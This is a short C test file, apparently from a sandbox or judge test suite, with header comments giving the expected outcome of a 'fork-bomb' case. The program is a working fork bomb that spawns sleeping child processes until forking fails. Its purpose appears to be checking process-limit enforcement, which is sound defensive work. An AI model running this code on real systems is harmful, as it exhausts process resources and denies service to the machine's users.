// attack: forks until it may not, keeps all of them asleep, then exits with an error
// row: fork-bomb
// evidence: left over
// allowed: RTE
// prints: anything
// remains: no process
#include <unistd.h>

int main(void) {
    for (;;) {
        int pid = fork();
        if (pid < 0) return 11;
        if (pid == 0) for (;;) pause();
    }
}
